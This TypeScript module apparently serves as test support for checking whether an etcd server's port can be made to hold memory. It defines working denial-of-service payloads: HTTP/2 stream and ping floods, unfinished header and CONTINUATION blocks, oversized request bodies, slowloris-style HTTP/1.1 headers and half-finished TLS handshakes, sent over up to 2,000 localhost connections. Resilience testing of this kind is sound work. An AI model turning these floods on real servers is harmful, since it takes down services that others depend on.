/**
 * What a client without credentials can send to make the etcd port hold memory.
 * No attacker reads a response.
 *
 * @module
 */
import { Buffer } from "node:buffer";
import { connect, type Socket } from "node:net";
import { Duplex } from "node:stream";
import { connect as connectTls } from "node:tls";
import { encodeHeaders } from "../../../../../transports/http/http2/hpack.ts";
import {
  frame,
  REQUEST,
  START,
} from "../../../../../tests/support/transports/http/http2/raw_client.ts";

/** A number of connections, each of which sends the same bytes. */
export interface Attack {
  readonly connections: number;
  readonly bytes: Uint8Array;
}

const [DATA, HEADERS, SETTINGS, PING, CONTINUATION] = [0, 1, 4, 6, 9] as const;
const [END_STREAM, END_HEADERS] = [1, 4] as const;
const FILLER = new Uint8Array(16_000);
const HEALTH = "/grpc.health.v1.Health/Check";
const PADDING = `x-padding: ${"x".repeat(15_000)}\r\n`;

/** Joins `count` parts. Each gets the id of another call. */
function times(count: number, part: (id: number) => Uint8Array): Uint8Array {
  return Buffer.concat(
    Array.from({ length: count }, (_, at) => part(2 * at + 1)),
  );
}

function http2(connections: number, ...frames: Uint8Array[]): Attack {
  return { connections, bytes: Buffer.concat([START, ...frames]) };
}

function http1(connections: number, text: string): Attack {
  return { connections, bytes: Buffer.from(text) };
}

function call(path: string, id: number): Uint8Array {
  const headers = encodeHeaders({ ...REQUEST, ":path": path });
  return frame(HEADERS, headers, { flags: END_HEADERS, id });
}

/** The attacks on a port without TLS. */
export const ATTACKS: Readonly<Record<string, () => Attack>> = {
  "health checks whose responses have no window": () =>
    http2(
      50,
      frame(SETTINGS, Uint8Array.of(0, 4, 0, 0, 0, 0), { id: 0 }),
      times(2_000, (id) =>
        Buffer.concat([
          call(HEALTH, id),
          frame(DATA, new Uint8Array(5), { flags: END_STREAM, id }),
        ])),
    ),
  "calls without a request": () =>
    http2(50, times(2_000, (id) => call(HEALTH, id))),
  "incomplete header blocks": () =>
    http2(
      2_000,
      frame(HEADERS, FILLER),
      times(3, () => frame(CONTINUATION, FILLER)),
    ),
  "large requests to Authenticate": () =>
    http2(
      200,
      call("/etcdserverpb.Auth/Authenticate", 1),
      frame(DATA, Uint8Array.of(0, 0, 0x16, 0, 0)),
      times(85, () => frame(DATA, FILLER)),
    ),
  "pings": () =>
    http2(8, times(400_000, () => frame(PING, new Uint8Array(8), { id: 0 }))),
  "large bodies on the gateway": () =>
    http1(
      100,
      "POST /v3/auth/authenticate HTTP/1.1\r\nhost: localhost\r\ncontent-length: 3000000\r\n\r\n" +
        " ".repeat(2_900_000),
    ),
  "incomplete headers on the gateway": () =>
    http1(2_000, `GET /version HTTP/1.1\r\n${PADDING}`),
  "pipelined requests on the gateway": () =>
    http1(
      50,
      `GET /readyz HTTP/1.1\r\nhost: localhost\r\n${PADDING}\r\n`.repeat(300),
    ),
};

/** Returns an attack that begins TLS handshakes and never continues them. */
export function halfHandshakes(): Promise<Attack> {
  return new Promise((resolve) => {
    const socket = new Duplex({
      read() {},
      write(hello: Uint8Array) {
        resolve({ connections: 2_000, bytes: new Uint8Array(hello) });
        queueMicrotask(() => client.destroy());
      },
    });
    const client = connectTls({ socket, rejectUnauthorized: false });
    client.on("error", () => {});
  });
}

/**
 * Resolves when each connection has sent everything or has been closed. The
 * caller must close the sockets.
 */
export async function attack(
  port: number,
  { bytes, connections }: Attack,
): Promise<Socket[]> {
  const sockets: Socket[] = [];
  const sent: Promise<unknown>[] = [];
  while (sockets.length < connections) {
    const socket = connect(port, "127.0.0.1").pause();
    sockets.push(socket);
    await new Promise((resolve) =>
      socket.once("connect", resolve).on("error", resolve)
    );
    sent.push(
      new Promise((resolve) =>
        socket.once("close", resolve).write(bytes, resolve)
      ),
    );
  }
  await Promise.all(sent);
  return sockets;
}
